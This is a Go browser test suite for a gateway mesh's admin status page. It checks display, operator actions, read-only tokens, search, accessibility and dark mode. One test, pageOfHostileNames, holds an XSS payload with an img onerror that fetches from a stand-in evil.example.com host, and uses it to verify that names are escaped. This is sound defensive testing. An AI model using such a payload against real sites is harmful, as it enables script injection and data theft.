//go:build root

package e2e

import (
	"context"
	"fmt"
	"net"
	"os"
	"slices"
	"strings"
	"testing"
	"time"

	"github.com/chromedp/chromedp"
	"github.com/chromedp/chromedp/kb"

	"github.com/meshgw/meshgw/api"
)

const (
	pageToken  = "0123456789abcdef"
	localToken = "fedcba9876543210" // of the node's machine
)

// One browser serves all tests of the page, since its start takes longer than most of them.
func TestStatusPage(t *testing.T) {
	browser := startBrowser(t)
	for _, test := range []struct {
		name string
		run  func(*testing.T, context.Context)
	}{
		{"a mesh is watched and operated", pageOfAMesh},
		{"the configuration is listed and linked", pageOfAConfiguration},
		{"hostile names are text", pageOfHostileNames},
		{"a token is asked for and kept for the tab", pageWithToken},
		{"a large mesh stays usable", pageOfALargeMesh},
		{"the worst comes first, and leads to its requests", pageOnCall},
		{"the DNS answers are shown", pageOfANameServer},
		{"by keyboard, on a phone and in the dark", pageForEverybody},
	} {
		t.Run(test.name, func(t *testing.T) { test.run(t, browser) })
	}
}

// pageOfAMesh has two tabs open: one may write, the other has a token that may only read.
func pageOfAMesh(t *testing.T, browser context.Context) {
	w := newWorld(t)
	dying := startEndpoint(t, 0)
	file := w.upstreamFile(map[string][]*endpoint{"us": {startEndpoint(t, 20*time.Millisecond)}, "eu": {dying}})
	f, err := os.OpenFile(file, os.O_APPEND|os.O_WRONLY, 0)
	if err == nil {
		_, err = f.WriteString("    limits: [per-client]\nlimits:\n  - {name: per-client, rate: 1000/s, key: [client_ip]}\n")
	}
	if err != nil {
		t.Fatal(err)
	}
	f.Close()
	tokens := w.save("tokens", []byte("reader read "+pageToken+"\n"))
	first := append(w.secured("us-1"), "--region", "us", "--routes", file, "--admin-tokens", tokens, "--admin-trust-local")
	a := w.start("us-1", first...)
	b := w.start("eu-1", append(w.secured("eu-1"), "--region", "eu", "--join", a.listen.Gossip)...)
	third := append(w.secured("eu-2"), "--region", "eu", "--join", a.listen.Gossip)
	c := w.start("eu-2", third...)
	allSee(t, a, b, c)
	serve(t, a, b)
	load := startLoad(t, "GET", "/orders", 40, a, b)

	p := openTab(browser, t, "http://"+a.listen.Admin+"/", 1440, 900)
	_, port, _ := net.SplitHostPort(a.listen.Admin)
	reader := openTab(browser, t, "http://gw.example.com:"+port+"/", 1280, 800)
	reader.types("#token-value", pageToken+kb.Enter)
	p.shows("#self-name", "us-1")
	p.shows("#nodes-body", "us-1", "eu-1", "eu-2", "serving")
	p.shows("#figure-nodes", "3 of 3")
	p.shows("#upstreams-body", "orders", "http://"+dying.addr, "healthy")
	p.shows("#upstreams-body tr.of", " %)", " ms") // the share of the requests, and the latency
	p.shows("#limits-body", "per-client", "1000/s", "client_ip=127.0.0.1")
	p.shows("#routes-body", "orders", "all requests → orders")
	p.shows("#map", "us", "eu", "requests/s")
	p.shows("#changes-list", "version 1", "current")
	p.shows("#events-list", "Route table version 1 is live, with 1 route.")
	p.shows("#connection", "live")
	p.press("#routes-body .expand")
	p.shows("#routes-body .details", "2xx", "received", "Requests/s")

	operate(t, a, p, reader, dying)
	lose(t, p, dying, c)
	served := slices.DeleteFunc(load.soFar(), failed)
	id := served[len(served)-1].header.Get("x-request-id")
	p.types("#search-text", id)
	p.press("#search-trace")
	p.shows("#request", id, "GET ", "/orders", "attempt 1", "response 200", "eu-2 did not respond")
	p.press(`#routes-body [aria-label="List the requests of route orders"]`)
	p.shows("#requests", "GET ", "/orders", "us-1", "eu-2 did not respond", "The records go back")
	p.shows("#figure-routes-more", "unknown on eu-2")
	p.picture("mesh-light")
	p.scheme("dark")
	p.picture("mesh-dark")
	p.press("#requests-close")

	w.start("eu-2", third...)
	for _, tab := range []*tab{p, reader} {
		tab.shows("#figure-nodes", "3 of 3")
	}
	p.isClean(a.listen.Admin)

	admin := a.listen.Admin
	a.kill()
	p.shows("#connection", "no connection since")
	w.start("us-1", append(first, "--admin", admin)...)
	p.shows("#connection", "live")
}

func pageOfAConfiguration(t *testing.T, browser context.Context) {
	w := newWorld(t)
	cert, key := w.ownCertificate("127.0.0.1")
	a := w.start("a-node-with-a-long-name", "--routes", w.save("routes.yaml", fmt.Appendf(nil, `
listeners: [{name: secure, address: %q, tls: {certificates: [{cert: %q, key: %q}]}}]
upstreams: [{name: orders, endpoints: ["http://127.0.0.1:1"]}]
limits: [{name: slow, rate: 5/s}]
tenants: [{name: acme, identify: {api_key_sha256: [%s]}, limits: {rate: 100/s}}]
routes:
  - {name: guarded, match: [{path_prefix: /orders}], auth: [{api_key: {}}], limits: [slow], upstream: orders, request_headers: {set: {x-service-key: s3cret}}}
  - {name: combined, match: [{path: /all}], gather: [{name: orders, path: /orders}]}
  - {name: open, listeners: [http], respond: {status: 200}}
`, ownAddress(endpointPort), cert, key, strings.Repeat("a", 64))))
	serve(t, a)
	w.run("meshgw", "ban", "add", "192.0.2.7", "-m", "scraping", "--admin", a.listen.Admin)
	w.run("meshgw", "maintenance", "on", "shop.example.com", "--admin", a.listen.Admin)
	for i := range 10 {
		w.run("meshgw", "tenant", "put", fmt.Sprint("customer-", i), "--plan", "pro", "--admin", a.listen.Admin)
	}

	p := openTab(browser, t, "http://"+a.listen.Admin+"/", 1200, 900)
	p.shows("#maintenance", "Maintenance mode is on for shop.example.com")
	p.shows("#listeners-body", "http", "secure", "HTTPS", "open")
	p.shows("#certificates-body", "127.0.0.1", "valid for", "manual")
	p.shows("#tenants-body", "acme", "1 API key", "100/s")
	p.shows("#stored", "10 tenants", "customer-0", "pro", "active", "and more")
	p.shows("#bans-body", "192.0.2.7/32", "scraping")
	p.shows("#events-list", "banned 192.0.2.7/32 for 1 h 0 min: scraping.", "The node has started with meshgw")
	p.shows("#routes-body", "/all → gather 1 part")
	p.shows(`#routes-body tr:has([href="#route=guarded"]) .marks`, "TLS", "auth", "limit")
	if marks := is[string](p, `document.querySelector('#routes-body tr:has([href="#route=open"]) .marks').innerText`); marks != "" {
		t.Errorf("an open route without TLS has the marks %q", marks)
	}
	if is[bool](p, `(({scrollWidth, clientWidth}) => scrollWidth > clientWidth)(document.querySelector(".self"))`) {
		t.Error("the header is cut off")
	}
	p.picture("configuration")
	p.press(`#routes-body a[href="#upstream=orders"]`)
	p.shows("#nodes-rest", "nothing here matches")
	p.shows("#upstreams-body", "http://127.0.0.1:1")
	is[bool](p, `((box) => (box.value = "MER-9", box.dispatchEvent(new Event("input"))))(document.querySelector("#search-text"))`)
	p.shows("#stored-body", "customer-9")
	p.press(`#stored-body [aria-label="List the requests of tenant customer-9"]`)
	p.shows("#requests", "no request on record matches")
	p.isClean(a.listen.Admin)

	linked := openTab(browser, t, "http://"+a.listen.Admin+"/#route=guarded", 1200, 900)
	linked.shows("#routes-body .settings", "x-service-key: (hidden)")
	want := "Match|Check access|Apply limits|Run the action|Send the request"
	if steps := is[string](linked, `[...document.querySelectorAll(".settings span")].map((s) => s.innerText).join("|")`); steps != want {
		t.Errorf("the settings have the steps %s, want %s", steps, want)
	}
	if is[bool](linked, `document.querySelector("#routes").textContent.includes("s3cret")`) {
		t.Error("the page shows a secret of the route")
	}
	linked.picture("linked")
}

// operate does what one can do on the page. The reader sees it and is offered none of it.
func operate(t *testing.T, a *process, p, reader *tab, e *endpoint) {
	t.Helper()
	confirm := func(button, question string) {
		t.Helper()
		p.press(button)
		p.shows("#confirm", question)
		p.press("#confirm-do")
		p.shows("#confirm:not([open]) #confirm-cancel", "Cancel") // a user can press nothing else until it has closed
	}
	release := p.holdAnswers()
	p.press(`[aria-label="Drain eu-2"]`)
	p.shows("#confirm", "other node of its region stays in service")
	p.press("#confirm-do")
	for _, tab := range []*tab{p, reader} {
		tab.shows("#nodes-body", "draining")
	}
	// The late answer to one question does not close the next one.
	p.press("#confirm-cancel")
	p.press(`[aria-label="Undrain eu-2"]`)
	p.shows("#confirm", "gets requests again")
	release()
	p.shows("#notice", "eu-2 is draining")
	p.press("#confirm-do")
	p.shows("#notice", "eu-2 gets requests again")
	p.shows("#figure-nodes", "3 of 3")

	url := "http://" + e.addr
	a.w.run("meshgw", "endpoint", "undrain", url, "--weight", "50", "--admin", a.listen.Admin) // a change to roll back
	confirm(fmt.Sprintf(`#upstreams [aria-label="Drain %s"]`, url), "new requests")
	p.shows("#notice", url+" can be stopped")
	for _, tab := range []*tab{p, reader} {
		tab.shows("#upstreams-body", "drained")
		tab.shows("#changes-list", "version 2", "undrain "+url)
	}
	confirm(`[aria-label="Roll back to version 1"]`, "as version 3: changed upstream orders")
	p.shows("#notice", "version 3 has the content of version 1")
	p.shows("#changes-list", "version 3", "rollback to 1")
	confirm(fmt.Sprintf(`#upstreams [aria-label="Undrain %s"]`, url), "requests again") // the drain has lasted
	p.press(fmt.Sprintf(`#upstreams [aria-label="Drain %s"]`, url))                     // it has its weight again
	p.press("#confirm-cancel")

	if offered := is[int](reader, `[...document.querySelectorAll(".action")].filter((b) => b.checkVisibility()).length`); offered != 0 {
		t.Errorf("a reader is offered %d actions", offered)
	}
	client, err := api.New(a.listen.Admin, pageToken, nil)
	if err != nil {
		t.Fatal(err)
	}
	if _, err := client.DrainNode(t.Context(), "eu-2"); err == nil || !strings.Contains(err.Error(), "the role read") {
		t.Errorf("a reader drains a node: %v", err)
	}
}

// lose ends an endpoint and a node.
func lose(t *testing.T, p *tab, e *endpoint, node *process) {
	t.Helper()
	e.kill()
	node.kill()
	p.shows("#upstreams-body", "unhealthy", "connect_failure")
	p.shows("#findings", "its circuit breaker is open", "eu-2 has failed")
	p.shows(".figures", "2 of 3", "eu-2 failed")
	p.shows("#map", "to us")
	p.shows("#upstreams-more", "without the requests of eu-2")
	// What it last reported is not shown as if it were current.
	if row := is[string](p, `[...document.querySelectorAll("#nodes-body tr")].find((r) => r.innerText.includes("eu-2")).innerText`); !strings.Contains(row, "failed") || strings.Contains(row, "%") {
		t.Errorf("the failed node has the row %q", row)
	}
}

// Names come from the wire. None becomes markup.
func pageOfHostileNames(t *testing.T, browser context.Context) {
	const hostile = `"'><img src=x onerror="fetch('http://evil.example.com')"><script>alert(1)</script>`
	host := "127.0.0.1:" + servePage(t, &pageNode{name: hostile, nodes: 3, routes: 3}, "")
	p := openTab(browser, t, "http://"+host+"/#request=an-id", 1440, 900)
	p.shows("#nodes-body", hostile)
	p.press("#nodes-body .expand")
	p.shows("#routes-body", hostile)
	p.press("#routes-body .expand")
	p.press("#checks summary")
	for _, selector := range []string{
		"#self-name", "#self-more", "#findings", "#checks", "#hour", "#map", "#nodes-body .details", "#upstreams-body", "#routes-body .details", "#limits-body", "#changes-list", "#events-list", "#request-body",
		"#bans-body", "#certificates-body",
	} {
		p.shows(selector, hostile)
	}
	p.press(`#findings [aria-label^="Trace"]`)
	p.shows("#request-title", "Request "+hostile)
	p.press("#findings a.requests")
	p.shows("#requests-body", "asked for "+hostile)
	p.shows("#requests-rest", hostile+" did not respond")
	if n := is[int](p, "document.querySelectorAll('img, body script, [onerror]').length"); n != 0 {
		t.Errorf("%d elements have been made of names", n)
	}
	p.isClean(host)
}

func pageWithToken(t *testing.T, browser context.Context) {
	host := "gw.example.com:" + servePage(t, &pageNode{name: "a", nodes: 3, routes: 3}, "reader read "+pageToken+"\n")
	p := openTab(browser, t, "http://"+host+"/", 1280, 800)
	p.run(chromedp.WaitVisible(chromedp.CSS("#token")))
	if name := is[string](p, "document.querySelector('#self-name').innerText"); name != "…" {
		t.Errorf("without a token the page shows %q", name)
	}
	p.picture("token")
	p.types("#token-value", "wrong-wrong-wrong"+kb.Enter)
	p.shows("#token-wrong", "does not accept this token")
	p.types("#token-value", pageToken+kb.Enter)
	p.shows("#nodes-body", "node-001")
	p.run(chromedp.Reload())
	p.shows("#nodes-body", "node-001")
	if kept := is[string](p, "JSON.stringify([sessionStorage.length, localStorage.length, document.cookie])"); kept != `[1,0,""]` {
		t.Errorf("kept: %s", kept)
	}
	if open := is[bool](p, "document.querySelector('#token').open"); open {
		t.Error("it asks again after a reload")
	}
	p.isClean(host)

	_, port, _ := strings.Cut(host, ":")
	local := openTab(browser, t, "http://127.0.0.1:"+port+"/", 1280, 800)
	local.shows("#token-file", "/data/admin.token")
	local.types("#token-value", "127.0.0.1:9901 "+localToken+kb.Enter) // the whole file
	local.shows("#nodes-body", "node-001")
}

// What there are too many of is found by the search.
func pageOfALargeMesh(t *testing.T, browser context.Context) {
	host := "127.0.0.1:" + servePage(t, &pageNode{name: "", nodes: 100, routes: 2000}, "")
	p := openTab(browser, t, "http://"+host+"/", 1440, 900)
	p.shows("#nodes-count", "100 nodes in 5 regions")
	p.shows("#nodes-rest", "and 88 more")
	p.shows("#routes-rest", "and 1,988 more")
	p.shows("#upstreams-body", "upstream-0100", "unhealthy")
	p.types("#search-text", "777")
	p.shows("#routes-body", "route-0777")
	p.shows("#nodes-rest", "nothing here matches")
	if rows := is[int](p, "document.querySelectorAll('#routes-body tr').length"); rows != 2 { // 0777 and 1777
		t.Errorf("%d routes match the search", rows)
	}
	p.types("#search-text", strings.Repeat(kb.Backspace, len("777")))
	p.shows("#routes-body", "route-0000")
	p.picture("large")
	p.press(`#findings [aria-label^="Show"]`)
	p.shows("#nodes-rest", "nothing here matches")
	p.types("#search-text", strings.Repeat(kb.Backspace, len("upstream-0100")))
	p.isClean(host)
}

func pageOnCall(t *testing.T, browser context.Context) {
	host := "127.0.0.1:" + servePage(t, &pageNode{nodes: 3, routes: 60}, "")
	p := openTab(browser, t, "http://"+host+"/", 1440, 900)
	p.shows("#upstreams-body", "upstream-0059") // the slowest
	p.shows("#upstreams-rest", "and 48 more")
	p.shows("#limits-body", "tenant=hooli", "2.0/s", "120 requests")
	p.press(`#upstreams [data-sort="rps"]`)
	p.shows("#upstreams-body", "upstream-0001")
	p.press("#upstreams-rest button")
	p.shows("#upstreams-body", "upstream-0030", "upstream-0059")
	p.press("#upstreams-rest button")
	p.shows("#upstreams-rest", "and 48 more")
	p.press(`[aria-label="List the requests of upstream upstream-0001"]`)
	p.shows("#requests-body", "asked for upstream-0001", "503")
	p.shows("#requests-rest", "12 s")
	p.run(chromedp.Reload())
	p.shows("#requests-body", "asked for upstream-0001")
	p.press("#requests-body button")
	p.shows("#request", "Request listed", "response 503")
	p.picture("on-call")
	p.isClean(host)
}

// drawsOnlyChanges changes one number and counts what the page draws again.
func drawsOnlyChanges(t *testing.T, p *tab, n *pageNode) {
	t.Helper()
	is[any](p, `(() => {
		window.drawn = 0;
		new MutationObserver((all) => (window.drawn += all.length)).observe(document.querySelector("#routes"), { subtree: true, childList: true, characterData: true });
		return 0;
	})()`)
	n.round.Store(41)
	p.shows("#routes-body tr:first-child", "42")
	if drawn := is[int](p, "window.drawn"); drawn > 20 {
		t.Errorf("%d texts or elements were changed for one number", drawn)
	}
}

func pageForEverybody(t *testing.T, browser context.Context) {
	n := &pageNode{name: "n", nodes: 6, routes: 4}
	host := "127.0.0.1:" + servePage(t, n, "")
	p := openTab(browser, t, "http://"+host+"/", 1440, 900)
	p.shows("#nodes-body", "node-005")
	p.shows("#hour-chart", "Errors/s")
	drawsOnlyChanges(t, p, n)
	focused := func() string {
		return is[string](p, "document.activeElement.id || document.activeElement.getAttribute('aria-label') || document.activeElement.innerText.slice(0, 30)")
	}
	p.run(chromedp.KeyEvent(kb.Tab))
	if got := focused(); got != "Skip to the content" {
		t.Errorf("the first stop is %q", got)
	}
	p.run(chromedp.KeyEvent(kb.Enter))
	if got := focused(); got != "main" {
		t.Errorf("the skip link leads to %q", got)
	}
	var stops []string
	for range 40 {
		p.run(chromedp.KeyEvent(kb.Tab))
		stops = append(stops, focused())
		if strings.HasPrefix(stops[len(stops)-1], "Requests of the last hour") {
			p.run(chromedp.KeyEvent(kb.ArrowLeft))
			p.shows("#hour .readout", "errors/s")
		}
	}
	for _, want := range []string{"Requests of the last hour", "Drain node-000n", "node-000n"} {
		if !strings.Contains(strings.Join(stops, "|"), want) {
			t.Errorf("%q is not reached by Tab: %q", want, stops)
		}
	}
	if bare := is[int](p, `[...document.querySelectorAll("input")].filter((i) => i.labels.length === 0).length`); bare != 0 {
		t.Errorf("%d inputs have no label", bare)
	}
	p.picture("small-mesh")

	phone := openTab(browser, t, "http://"+host+"/", 390, 844)
	phone.shows("#nodes-body", "node-005")
	if wide := is[int](phone, "document.documentElement.scrollWidth"); wide > 390 {
		t.Errorf("the page is %d wide on a phone of 390", wide)
	}
	if hidden := is[int](phone, `[...document.querySelectorAll("td.act button, td.fold")].filter((e) => e.getBoundingClientRect().right > innerWidth).length`); hidden != 0 {
		t.Errorf("%d buttons and reasons are beside the screen of a phone", hidden)
	}
	unfolded := `[...document.querySelectorAll("#upstreams-body tr:has(.pill.good) .expand")].filter((b) => b.ariaExpanded === "true").length`
	if onPhone, onDesktop := is[int](phone, unfolded), is[int](p, unfolded); onPhone != 0 || onDesktop == 0 {
		t.Errorf("%d healthy upstreams are unfolded on a phone and %d on a desktop, want them only on the desktop", onPhone, onDesktop)
	}
	phone.picture("phone")
	for _, scheme := range []string{"light", "dark"} {
		phone.scheme(scheme)
		// By the relative luminance of WCAG: text on its ground wants 4.5.
		if contrast := is[float64](phone, `(() => {
			const light = (color) => color.match(/[\d.]+/g).slice(0, 3).map((v) => v / 255).map((v) => (v <= 0.04045 ? v / 12.92 : ((v + 0.055) / 1.055) ** 2.4)).reduce((sum, v, i) => sum + v * [0.2126, 0.7152, 0.0722][i], 0);
			const ground = light(getComputedStyle(document.querySelector("#nodes")).backgroundColor);
			return Math.min(...["#nodes-count", "#nodes-body th", ".pill.good", ".figure h2", "#problems-title", ".mark.bad", ".plot .name"].map((s) => {
				const l = light(getComputedStyle(document.querySelector(s)).color);
				return (Math.max(l, ground) + 0.05) / (Math.min(l, ground) + 0.05);
			}));
		})()`); contrast < 4.5 {
			t.Errorf("%s: contrast %.1f", scheme, contrast)
		}
		if dark := is[string](phone, "getComputedStyle(document.body).backgroundColor"); (scheme == "dark") != strings.HasPrefix(dark, "rgb(15") {
			t.Errorf("%s: the ground is %s", scheme, dark)
		}
	}
	phone.picture("phone-dark")
	p.isClean(host)
	phone.isClean(host)
}
